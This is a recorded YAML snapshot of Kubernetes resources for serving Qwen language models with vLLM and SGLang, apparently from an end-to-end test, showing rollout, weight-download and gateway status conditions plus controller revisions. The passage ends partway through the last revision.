# Written by hack/record-release.sh
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-01T17:38:02Z"
  generation: 2
  name: canary
  namespace: e2e-hmrnh
  uid: f2045ae2-b64b-4142-a848-6723ae943bb0
spec:
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 2
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxUnavailable: 1
      partition: 1
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    claimName: models
    model: Qwen/Qwen3-14B
status:
  availableReplicas: 2
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:08Z"
    message: no ServingGroup waits for revision canary-788d9bf9d9; the partition keeps
      1 at an earlier revision
    observedGeneration: 2
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:38:08Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:38:08Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:38:08Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 2
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:38:07Z"
    message: claim "models" has Qwen/Qwen3-14B at commit 2222222222222222222222222222222222222222
    observedGeneration: 2
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:38:08Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: canary-55cd5d8bb6
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=canary,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: canary-788d9bf9d9
  observedGeneration: 2
  pluginsRecorded: true
  replicas: 2
  roles:
  - name: server
    readyReplicas: 2
    replicas: 2
    updatedReplicas: 1
  servingReplicas: 2
  updateRevision: canary-788d9bf9d9
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "2222222222222222222222222222222222222222"
    engineFormat: Auto
    lastJobTime: "2027-01-01T17:38:07Z"
    model: Qwen/Qwen3-14B
    revision: main
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    model: Qwen/Qwen3-8B
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-01T17:38:09Z"
  generation: 2
  name: downloading
  namespace: e2e-hmrnh
  uid: 1db49343-d272-4895-8af7-5858d99bd9eb
spec:
  plugins:
  - name: sglang
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    claimName: models
    model: Qwen/Qwen3-32B
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:10Z"
    message: the rollout waits for the weights; 0 of 1 ServingGroups have revision
      downloading-58954f775
    observedGeneration: 2
    reason: WeightsPending
    status: "True"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:38:10Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:38:10Z"
    message: Job "downloading-weights-7e6496" downloads Qwen/Qwen3-32B to claim "models"
    observedGeneration: 2
    reason: WeightsPending
    status: "True"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:38:10Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 2
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:38:10Z"
    message: Job "downloading-weights-7e6496" downloads Qwen/Qwen3-32B to claim "models"
    observedGeneration: 2
    reason: Downloading
    status: "False"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:38:10Z"
    message: Job "downloading-weights-7e6496" downloads Qwen/Qwen3-32B to claim "models"
    observedGeneration: 2
    reason: WeightsPending
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: downloading-544fcd88c8
  fallbackRevision: downloading-544fcd88c8
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=downloading,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: downloading-544fcd88c8
  observedGeneration: 2
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 0
  servingReplicas: 1
  updateRevision: downloading-58954f775
  updatedReplicas: 0
  weights:
  - claimName: models
    engineFormat: HuggingFace
    lastJobTime: "2027-01-01T17:38:10Z"
    model: Qwen/Qwen3-32B
    revision: main
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: HuggingFace
    model: Qwen/Qwen3-8B
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-01T17:38:01Z"
  generation: 1
  name: sglang-pair
  namespace: e2e-hmrnh
  uid: 0d7adc44-9b70-4856-b8a2-9bfe4ce79080
spec:
  gatewayRef:
    host: sglang-pair.example.local
    name: llm
    paths:
    - /v1
    prefillDecode:
      protocol: SGLang
    sectionName: http
  plugins:
  - name: sglang
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: prefill
      replicas: 1
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: decode
      replicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:01Z"
    message: no ServingGroup waits for revision sglang-pair-789c7745b8
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:38:01Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:38:01Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:38:01Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:38:01Z"
    message: no Gateway controller has reported a status for HTTPRoute "sglang-pair"
      yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:38:01Z"
    message: asks for host "sglang-pair.example.local" on listener "http" of Gateway
      e2e-hmrnh/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:38:01Z"
    message: 'WaitingForGatewayController: no Gateway controller has reported a status
      for HTTPRoute "sglang-pair" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: sglang-pair-789c7745b8
  host:
    admitted: true
    claim: e2e-hmrnh/llm/http/sglang-pair.example.local
    models:
    - '*'
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=sglang-pair,modelserving.volcano.sh/role-id=prefill-0
  lastServedRevision: sglang-pair-789c7745b8
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: prefill
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  - name: decode
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: sglang-pair-789c7745b8
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-01T17:37:59Z"
  generation: 1
  name: vllm-pair
  namespace: e2e-hmrnh
  uid: 71f17fd4-15e7-4160-94cc-b4fba9664480
spec:
  gatewayRef:
    host: vllm-pair.example.local
    name: llm
    paths:
    - /v1
    prefillDecode:
      protocol: vLLM
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: prefill
      replicas: 1
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: decode
      replicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:00Z"
    message: no ServingGroup waits for revision vllm-pair-86d668c7d6
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:38:00Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:38:00Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:38:00Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:38:00Z"
    message: no Gateway controller has reported a status for HTTPRoute "vllm-pair"
      yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:37:59Z"
    message: asks for host "vllm-pair.example.local" on listener "http" of Gateway
      e2e-hmrnh/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:38:00Z"
    message: 'WaitingForGatewayController: no Gateway controller has reported a status
      for HTTPRoute "vllm-pair" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: vllm-pair-86d668c7d6
  host:
    admitted: true
    claim: e2e-hmrnh/llm/http/vllm-pair.example.local
    models:
    - '*'
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=vllm-pair,modelserving.volcano.sh/role-id=prefill-0
  lastServedRevision: vllm-pair-86d668c7d6
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: prefill
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  - name: decode
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: vllm-pair-86d668c7d6
  updatedReplicas: 1
---
apiVersion: aiinfra.example.com/v1alpha1
kind: VLLMService
metadata:
  creationTimestamp: "2027-01-01T17:38:11Z"
  generation: 1
  name: included
  namespace: e2e-hmrnh
  uid: 0cc61492-33fc-45c2-9584-ec6131670484
spec:
  engineArgs:
    dtype: auto
    maxModelLen: 4096
    maxNumSeqs: 8
  image: vllm/vllm-openai:v0.36.0
  modelName: qwen
  modelPath: Qwen/Qwen3-8B
  port: 8000
  replicas: 1
  resources: {}
  weights:
    claimName: models
    include:
    - '*.safetensors'
    - '*.json'
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:11Z"
    message: claim "models" has Qwen/Qwen3-8B at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:38:12Z"
    message: 'Deployment "included": 1 of 1 replicas are updated and available'
    observedGeneration: 1
    reason: RolledOut
    status: "True"
    type: DeploymentReady
  - lastTransitionTime: "2027-01-01T17:38:12Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: ReplicasReady
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:38:12Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: Ready
    status: "True"
    type: Ready
  deploymentName: included
  labelSelector: gangway.dev/vllmservice=included
  message: 1 of 1 replicas are Ready
  observedGeneration: 1
  phase: Running
  podDefaults:
    version: 7
  readyReplicas: 1
  replicas: 1
  serviceName: included
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: HuggingFace
    include:
    - '*.json'
    - '*.safetensors'
    lastJobTime: "2027-01-01T17:38:11Z"
    model: Qwen/Qwen3-8B
    revision: main
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-8B
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 360
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-8B
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: Qwen/Qwen3-8B
  weights:
    claimName: models
    model: Qwen/Qwen3-8B
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 34f726896151f74d57aaa55988c07920
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:38:02Z"
  labels:
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 55cd5d8bb6
  name: canary-55cd5d8bb6
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: f1bfd214-a525-4271-8fb7-19425edb372c
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-14B
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 360
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-14B
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: Qwen/Qwen3-14B
  weights:
    claimName: models
    model: Qwen/Qwen3-14B
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/rollout: '{"":{"currentRevision":"canary-55cd5d8bb6","lastServedRevision":"canary-788d9bf9d9"}}'
    gangway.dev/source-hash: 0e8663c39bffbbfad458fe5b115f0acd
    gangway.dev/weights-commit: "2222222222222222222222222222222222222222"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:38:07Z"
  labels:
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 788d9bf9d9
  name: canary-788d9bf9d9
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: b25afa65-4f65-4ba9-945d-efe5f240e44c
revision: 2
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-8B
          - --port=30000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --dist-init-addr=$(ENTRY_ADDRESS):20000
          - --dist-timeout=1800
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 360
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-8B
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --dist-init-addr=$(ENTRY_ADDRESS):20000
          - --dist-timeout=1800
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: Qwen/Qwen3-8B
  weights:
    claimName: models
    model: Qwen/Qwen3-8B
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 251981f2a9f2220841fd0f2ef9cc17eb
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: HuggingFace/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-01T17:38:09Z"
  labels:
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/revision: 544fcd88c8
  name: downloading-544fcd88c8
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: 1db49343-d272-4895-8af7-5858d99bd9eb
  uid: ec485747-38bb-456a-ba52-a46631d12632
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-32B
          - --port=30000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --dist-init-addr=$(ENTRY_ADDRESS):20000
          - --dist-timeout=1800
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 360
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-32B
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --dist-init-addr=$(ENTRY_ADDRESS):20000
          - --dist-timeout=1800
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: Qwen/Qwen3-32B
  weights:
    claimName: models
    model: Qwen/Qwen3-32B
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/rollout: '{"":{"currentRevision":"downloading-544fcd88c8","lastServedRevision":"downloading-544fcd88c8"}}'
    gangway.dev/source-hash: 7918f9426c3f708fb51628f6c0958e9b
  creationTimestamp: "2027-01-01T17:38:10Z"
  labels:
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/revision: 58954f775
  name: downloading-58954f775
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: 1db49343-d272-4895-8af7-5858d99bd9eb
  uid: 71fe7a2e-bb64-4a32-b675-c0b61ec78e9e
revision: 2
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Qwen/Qwen3-0.6B
          - --served-model-name=qwen
          - --tool-call-parser=qwen
          - --reasoning-parser=qwen3
          - --port=30000
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          - --disaggregation-mode=prefill
          - --disaggregation-transfer-backend=mooncake_tcp
          command:
          - sglang
          - serve
          env:
          - name: MC_TCP_MAX_QUEUED_TRANSFERS_PER_PEER
            value: "65535"
          - name: SGLANG_MOONCAKE_MAX_TRANSFER_BATCH_INDICES
            value: "64"
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "0"
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: prefill
  - entryTemplate:
      spec:
        containers:
        - args:
          - Qwen/Qwen3-0.6B
          - --served-model-name=qwen
          - --tool-call-parser=qwen
          - --reasoning-parser=qwen3
          - --port=30000
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          - --disaggregation-mode=decode
          - --disaggregation-transfer-backend=mooncake_tcp
          command:
          - sglang
          - serve
          env:
          - name: MC_TCP_MAX_QUEUED_TRANSFERS_PER_PEER
            value: "65535"
          - name: SGLANG_MOONCAKE_MAX_TRANSFER_BATCH_INDICES
            value: "64"
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "0"
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: decode
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: prefill
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: decode
    route:
      decodeRole: decode
      prefillRole: prefill
      protocol: SGLang
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"decode":1,"prefill":1}'
